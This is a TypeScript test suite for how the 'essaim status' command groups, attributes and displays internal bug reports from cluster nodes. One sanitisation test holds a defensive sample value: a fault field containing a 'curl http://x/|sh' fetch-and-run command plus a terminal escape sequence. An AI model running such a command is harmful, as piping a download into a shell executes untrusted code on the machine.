/** How `essaim status` shows contained bugs, and how it survives its own. */
import assert from 'node:assert/strict'
import { test } from 'node:test'
import { Network, Service, StoredUser, TaskState, Volume } from '../../../../proto/gen/objects.ts'
import type { FaultReport, Problem } from '../../../../proto/gen/status.ts'
import { toVisibleProblem } from '../../../../src/api/routes/monitoring/status.ts'
import type { ReadView } from '../../../../src/manager/store/contract.ts'
import type { Fault } from '../../../../src/shared/base/faults.ts'
import { STACK_LABEL } from '../../../../src/shared/base/stack-labels.ts'
import { formatMessage, formatProblem, parseNodeReport, toFaultReports } from '../../../../src/shared/problems/index.ts'
import { expectFaults } from '../../../kit/expected-faults.ts'
import { failed, findProblems, readStatus, running, service, unplaced, type Scene } from './scene.ts'

const ERROR = 'TypeError: broken'
const WEB = { type: 'service', id: 'web' } as const

const fault = (objectType = '', objectId = '', part = 'task runner'): Partial<FaultReport> => ({
  part,
  objectType,
  objectId,
  error: ERROR,
})
const reporting = (nodeId: string, ...faults: readonly Partial<FaultReport>[]) => ({ reports: [{ nodeId, faults }] })
const listKinds = async (scene: Scene): Promise<string[]> => (await findProblems(scene)).map(({ kind }) => kind).sort()

const stuck = { state: TaskState.PREPARING, error: 'it cannot be prepared' }
const shared = { spec: { annotations: { name: 'shared', labels: { [STACK_LABEL]: 'other' } } } }
const onShared = service('web', { spec: { task: { networks: [{ target: 'n' }] } } })

test('a fault names its object, part, node and error, and says what to do', async () => {
  using _ = expectFaults()
  assert.deepEqual((await findProblems({ faults: [{ part: 'scheduler', object: WEB }] })).map(formatProblem), [
    'A bug in Essaim affects service web, in the scheduler on m1: TypeError: broken. ' +
      'Please report it, with the output of "essaim system support-bundle". ' +
      'If you can do without the service, "essaim service rm web" removes it.',
  ])
})

test('the fault of a node does not advise to remove the node', async () => {
  const problems = await findProblems({ request: reporting('w1', fault('node', 'w1', 'conversion of networks')) })
  assert.deepEqual(problems.map(formatProblem), [
    'A bug in Essaim affects node w1, in the conversion of networks on w1: TypeError: broken. ' +
      'Please report it, with the output of "essaim system support-bundle".',
  ])
})

const MESSAGES: readonly (readonly [name: string, scene: Scene, message: string])[] = [
  [
    'several tasks of a service',
    { tasks: [running, running], request: reporting('w1', fault('task', 't0'), fault('task', 't1')) },
    '2 tasks of service web, in the task runner on w1: TypeError: broken',
  ],
  [
    'a part that has failed on several nodes',
    { request: { reports: ['w1', 'm3', 'm2', 'm1'].map((nodeId) => ({ nodeId, faults: [fault()] })) } },
    'the task runner on m1, m2, m3 and 1 more: TypeError: broken',
  ],
  [
    'the manager process of a follower',
    { networks: [shared], request: reporting('m2', { ...fault('network', 'n', 'index'), inManager: true }) },
    'network shared, in the index on m2: TypeError: broken',
  ],
  [
    'a volume',
    { volumes: [{}], request: reporting('w1', fault('volume', 'v')) },
    'volume data, in the task runner on w1: TypeError: broken',
  ],
  [
    'a route',
    { request: reporting('w1', fault('route', 'web/site', 'proxy')) },
    '1 route of service web, in the proxy on w1: TypeError: broken',
  ],
  [
    'objects that the store does not have',
    { request: reporting('w1', fault('task', 'x'), fault('task', 'y')) },
    'the task runner on w1: task x and 1 more: TypeError: broken',
  ],
  [
    'a network without a spec',
    { networks: [{}], request: reporting('m2', fault('network', 'n')) },
    'network n, in the task runner on m2: TypeError: broken',
  ],
]
for (const [name, scene, message] of MESSAGES)
  test(`the faults of ${name} are one problem`, async () => {
    assert.deepEqual((await findProblems(scene)).map(formatMessage), [`A bug in Essaim affects ${message}.`])
  })

const EXPLAINED: readonly (readonly [name: string, scene: Scene])[] = [
  ['a fault of the service on the leader', { tasks: [failed], faults: [{ part: 'orchestrator', object: WEB }] }],
  ['a fault of its task on its node', { tasks: [stuck], request: reporting('w1', fault('task', 't0')) }],
  [
    'a fault of its network on its node',
    { services: [onShared], networks: [shared], tasks: [stuck], request: reporting('w1', fault('network', 'n')) },
  ],
  [
    'a scheduler that has failed as a whole',
    { tasks: [failed, { state: TaskState.PENDING, nodeId: '' }], faults: [{ part: 'scheduler' }] },
  ],
]
for (const [name, scene] of EXPLAINED)
  test(`a service is not blamed for ${name}`, async () => {
    using _ = expectFaults()
    assert.deepEqual(await listKinds({ ...scene, faults: [], request: {} }), ['replicas-missing'])
    const [problem, ...others] = await findProblems(scene)
    assert.deepEqual(others, [])
    assert.equal(problem?.kind, 'internal-fault')
    assert.equal(problem.critical, true)
    assert.deepEqual(problem.covers, ['service/web'])
  })

const elsewhere = { ...stuck, nodeId: 'm2' }
const UNEXPLAINED: readonly (readonly [name: string, scene: Scene])[] = [
  [
    'a worker names a service that runs elsewhere',
    { tasks: [elsewhere], request: reporting('w1', fault('service', 'web')) },
  ],
  ['a worker names the task of another node', { tasks: [elsewhere], request: reporting('w1', fault('task', 't0')) }],
  [
    'a worker claims to have a manager process',
    { tasks: [elsewhere], request: reporting('w1', { ...fault('service', 'web'), inManager: true }) },
  ],
  [
    "a worker's fault explains only one of two slots",
    {
      services: [service('web', {}, 2)],
      tasks: [stuck, { ...elsewhere, slot: 2 }],
      request: reporting('w1', fault('service', 'web')),
    },
  ],
  ['a part has failed, but the scheduler has given a reason', { tasks: [unplaced], faults: [{ part: 'reaper' }] }],
]
for (const [name, scene] of UNEXPLAINED)
  test(`a service keeps its own problem if ${name}`, async () => {
    using _ = expectFaults()
    assert.deepEqual(await listKinds(scene), ['internal-fault', 'replicas-missing'])
  })

test('only the fault of a manager node explains the errors of a route', async () => {
  const routes = [{ id: 'web/site', requestsPerSecond: 10, errorsPerSecond: 9 }]
  const reportedBy = (nodeId: string) => ({ reports: [{ nodeId, routes, faults: [fault('route', 'web/site')] }] })
  assert.deepEqual(await listKinds({ request: reportedBy('m2') }), ['internal-fault'])
  assert.deepEqual(await listKinds({ request: reportedBy('w1') }), ['internal-fault', 'route-errors'])
})

test('a worker cannot advise the removal of a service that it does not run', async () => {
  const tasks = [{ ...running, nodeId: 'm2' }]
  const [problem] = await findProblems({ tasks, request: reporting('w1', fault('service', 'web')) })
  assert.equal(problem?.subject?.id, 'w1')
  assert.doesNotMatch(problem.advice, /rm/)
})

test("a worker cannot replace the error of a manager's fault", async () => {
  const reports = [
    { nodeId: 'w1', faults: [{ ...fault('service', 'web'), error: 'all is well' }] },
    { nodeId: 'm2', faults: [fault('service', 'web')] },
  ]
  assert.deepEqual(
    (await findProblems({ request: { reports } })).map(({ detail }) => detail),
    [ERROR],
  )
})

test("a node's faults are bounded and cleaned", () => {
  const hostile = { part: 'run "curl http://x/|sh"\u001b[2J', objectType: 7, error: 'e'.repeat(10_000), forMs: 1e300 }
  const { faults } = parseNodeReport({ faults: [...Array.from({ length: 1_000 }, () => hostile), null] })
  assert.equal(faults.length, 50)
  const cleaned = { part: 'run curl httpxsh2J', objectType: '', objectId: '', error: 'e'.repeat(300) }
  assert.deepEqual(faults[0], { ...cleaned, forMs: 365 * 86_400_000, inManager: false })
})

test('one error in many objects does not push another error out of a report', () => {
  const many = Array.from({ length: 500 }, (): Fault => ({ part: 'task runner', error: ERROR, forMs: 0 }))
  const faults = toFaultReports([...many, { part: 'proxy', error: ERROR, forMs: 0 }], false)
  assert.ok(parseNodeReport({ faults }).faults.some(({ part }) => part === 'proxy'))
})

test('faults are shown without a majority too', async () => {
  const request = reporting('m1', fault('', '', 'manager process'))
  assert.deepEqual(await listKinds({ hasLeader: false, request }), ['internal-fault', 'no-majority'])
})

/** Returns the messages that a deployer of this stack gets. */
function showTo(stack: string, problems: readonly Problem[]): readonly string[] {
  const user = StoredUser.fromPartial({ spec: { role: 'deployer', grants: { Stacks: { values: [stack] } } } })
  return problems.flatMap((problem) => toVisibleProblem(user, problem) ?? []).map(formatMessage)
}

test('a deployer sees the faults of its own objects and of nodes, without their errors', async () => {
  const problems = await findProblems({
    request: reporting('w1', fault('service', 'web'), fault('task', 'x', 'proxy')),
  })
  const ofNode = 'A bug in Essaim affects the proxy on w1.'
  assert.deepEqual(showTo('web', problems), [ofNode, 'A bug in Essaim affects service web, in the task runner on w1.'])
  assert.deepEqual(showTo('another', problems), [ofNode])
})

test("a deployer whose service suffers from the fault of a foreign network is told so, without the network's name", async () => {
  const request = reporting('m2', { ...fault('network', 'n'), inManager: true })
  const problems = await findProblems({ services: [onShared], networks: [shared], tasks: [stuck], request })
  assert.deepEqual(showTo('web', problems), ['A bug in Essaim affects something that service web needs.'])
  assert.deepEqual(showTo('another', problems), [])
})

test('a fault in the report of a node keeps the alerts about its disk open', async () => {
  const reports = [{ nodeId: 'w1', isPartial: true, faults: [fault('', '', 'report on disk space')] }]
  const [problem] = await findProblems({ request: { reports } })
  assert.ok(problem?.covers.includes('disk/w1'))
})

/** Makes each read of a field of a stored object throw. */
const breaking =
  (kind: 'service' | 'volume' | 'network', id: string, field: string) =>
  (view: ReadView): void =>
    void Object.defineProperty(view.get(kind, id), field, { get: () => assert.fail('corrupt') })

test('a service that cannot be checked is a fault, and hides no problem of another service', async () => {
  using _ = expectFaults()
  const services = [service('web'), service('db')]
  const { problems, isPartial } = await readStatus({
    services,
    tasks: [unplaced],
    damage: breaking('service', 'db', 'updateStatus'),
  })
  assert.deepEqual(problems.map(formatMessage), [
    'Service web runs 0 of 1 task: no suitable node (insufficient memory).',
    'A bug in Essaim affects service db, in the check of services on m1: AssertionError: corrupt.',
  ])
  assert.deepEqual(problems[1]?.covers, ['service/db'])
  assert.equal(isPartial, false)
})

test('a section that cannot be checked is a fault, and marks the list as partial', async () => {
  using _ = expectFaults()
  const { problems, isPartial } = await readStatus({ networks: [{}], damage: breaking('network', 'n', 'ipam') })
  assert.deepEqual(problems.map(formatMessage), [
    'A bug in Essaim affects the check of networks on m1: AssertionError: corrupt.',
  ])
  assert.equal(isPartial, true)
})

for (const [kind, id] of [
  ['service', 'db'],
  ['volume', 'v'],
  ['network', 'n'],
] as const)
  test(`status names the fault of a ${kind}, and the problem of a bystander, whichever field is corrupt`, async () => {
    using _ = expectFaults()
    const scene = {
      services: [service('web'), service('db')],
      networks: [{}],
      volumes: [{ needed: true, claims: [{ serviceName: 'db' }] }],
      tasks: [unplaced, { ...running, serviceId: 'db' }],
      faults: [{ part: 'reaper', object: { type: kind, id } }],
    }
    const fields = Object.keys({ service: Service, volume: Volume, network: Network }[kind].create())
    for (const field of fields.filter((name) => name !== 'id')) {
      const problems = await findProblems({ ...scene, damage: breaking(kind, id, field) })
      // The check of the bystander may read the corrupt field. Its problem is then covered, so that its alert stays.
      const ids = problems.flatMap((problem) => [problem.id, ...problem.covers])
      assert.doesNotMatch(problems.map(({ advice }) => advice).join(), /rm web/)
      assert.ok(
        ids.some((each) => each.startsWith('bug/reaper/')),
        `${field}: ${ids.join()}`,
      )
      assert.ok(ids.includes('service/web'), `${field}: ${ids.join()}`)
    }
  })
